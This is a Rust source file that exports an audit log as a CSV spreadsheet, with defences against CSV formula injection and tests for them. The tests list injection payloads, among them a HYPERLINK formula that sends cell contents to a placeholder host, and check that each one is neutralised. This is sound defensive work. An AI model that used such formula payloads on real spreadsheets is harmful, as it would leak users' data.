//! The audit log as a table for spreadsheets.
//!
//! Excel opens a CSV file correctly by a double click only if the file has a byte order mark and
//! uses the separator of Excel's language. In German, that is a semicolon, because numbers contain
//! commas. LibreOffice and programs understand both.

use csv::{Terminator, WriterBuilder};
use verbund_operations::audit::listing::{Author, Recorded};
use verbund_texts::{Lang, naive, t, utc};

use crate::capitals;

/// Characters that begin a formula, or hide one, in some spreadsheet program.
const FORMULA: &[char] = &['=', '+', '-', '@', '\t', '\r', '\n', '＝', '＋', '－', '＠'];

/// Returns the entries as CSV with a heading, in the current language.
pub fn sheet(entries: &[Recorded]) -> csv::Result<Vec<u8>> {
    let separator = if verbund_texts::lang() == Lang::De { b';' } else { b',' };
    let mut out = WriterBuilder::new()
        .delimiter(separator)
        .terminator(Terminator::CRLF)
        .from_writer(BOM.to_vec());

    let heading = [
        t!("column-index"),
        t!("column-time"),
        t!("column-utc"),
        t!("column-author"),
        t!("column-what"),
        t!("column-members"),
        t!("column-reason"),
        t!("column-signature"),
        t!("column-outcome"),
    ];
    out.write_record(heading.map(|name| capitals(&name)))?;

    let listed = |all: &mut dyn Iterator<Item = String>| all.collect::<Vec<_>>().join(", ");
    for entry in entries {
        let cells = [
            entry.index.to_string(),
            naive(entry.at),
            utc(entry.at),
            entry.author.as_ref().map(Author::shown).unwrap_or_default(),
            entry.told.clone(),
            listed(&mut entry.members.iter().cloned()),
            entry.reason.clone().unwrap_or_default(),
            listed(&mut entry.signers.iter().map(Author::shown)),
            entry.came_of_it().unwrap_or_default(),
        ];
        out.write_record(cells.map(as_text))?;
    }

    out.into_inner().map_err(|error| error.into_error().into())
}

/// Byte order mark, by which Excel recognises UTF-8.
const BOM: &[u8] = "\u{feff}".as_bytes();

/// Marks a cell as text with an apostrophe if a spreadsheet program could take it for a formula
/// (OWASP, CSV Injection).
pub(crate) fn as_text(cell: String) -> String {
    if cell.trim_start_matches(' ').starts_with(FORMULA) { format!("'{cell}") } else { cell }
}

#[cfg(test)]
mod tests {
    use std::collections::BTreeSet;

    use verbund_model::resource::KeyOwner;
    use verbund_model::{Hash, KeyId};

    use super::*;

    fn entry(reason: &str) -> Recorded {
        let owner =
            KeyOwner::User { organisation: "lgln".parse().unwrap(), user: "anna".parse().unwrap() };

        Recorded {
            index: 7,
            time: String::new(),
            author: Some(Author {
                key: KeyId(Hash([1; 32])),
                owner: Some(owner),
                number: None,
                display_name: None,
                subject: None,
            }),
            kind: "openChange".to_owned(),
            subject: None,
            outcome: Some("accepted".to_owned()),
            signers: Vec::new(),
            at: 1_795_363_471_000,
            act: "openChange".to_owned(),
            members: BTreeSet::from(["lgln".to_owned()]),
            reason: Some(reason.to_owned()),
            routine: false,
            told: format!("hat es getan: {reason}"),
        }
    }

    /// Returns the cells of the only entry, as a program reads them.
    fn read(sheet: &[u8], separator: u8) -> Vec<String> {
        let body = sheet.strip_prefix(BOM).unwrap();
        let mut reader = csv::ReaderBuilder::new().delimiter(separator).from_reader(body);
        let rows: Vec<_> = reader.records().map(|row| row.unwrap()).collect();
        assert_eq!(rows.len(), 1, "{}", String::from_utf8_lossy(sheet));
        rows[0].iter().map(str::to_owned).collect()
    }

    #[test]
    fn texts_of_users_stay_text_in_one_cell() {
        let formulas = [
            "=HYPERLINK(\"http://x.invalid/\"&A1;\"weiter\")",
            "+49 40 1",
            "-2+3",
            "@SUM(1;2)",
            "\t=1+1",
            "\r=1+1",
            "\n=1+1",
            "  =1+1",
            "＝1+1",
        ];

        for reason in formulas {
            let cells =
                verbund_texts::within(Lang::De, || read(&sheet(&[entry(reason)]).unwrap(), b';'));
            assert_eq!(cells[6], format!("'{reason}"), "{reason:?}");
            assert_eq!(
                cells[4],
                format!("hat es getan: {reason}"),
                "text before the reason makes it harmless"
            );
        }

        let plain =
            ["sagte \"nein\"; und ging\r\nam 3.", "a;b,c", "Größe: 5 €", "'=1", "", "1;\"2\";3"];
        for reason in plain {
            for (lang, separator) in [(Lang::De, b';'), (Lang::En, b',')] {
                let cells = verbund_texts::within(lang, || {
                    read(&sheet(&[entry(reason)]).unwrap(), separator)
                });
                assert_eq!((cells.len(), cells[6].as_str()), (9, reason));
                assert_eq!(
                    (cells[0].as_str(), cells[2].as_str()),
                    ("7", "2026-11-22T16:04:31.000Z")
                );
            }
        }
    }

    #[test]
    fn german_sheet_opens_in_german_excel() {
        let sheet = verbund_texts::within(Lang::De, || sheet(&[entry("x")]).unwrap());
        let text = String::from_utf8(sheet).unwrap();
        assert!(
            text.starts_with("\u{feff}INDEX;ZEIT;") && text.contains("\r\n7;2026-11-22 "),
            "{text:?}"
        );
        assert!(text.ends_with(";angenommen\r\n"), "{text:?}");
    }
}
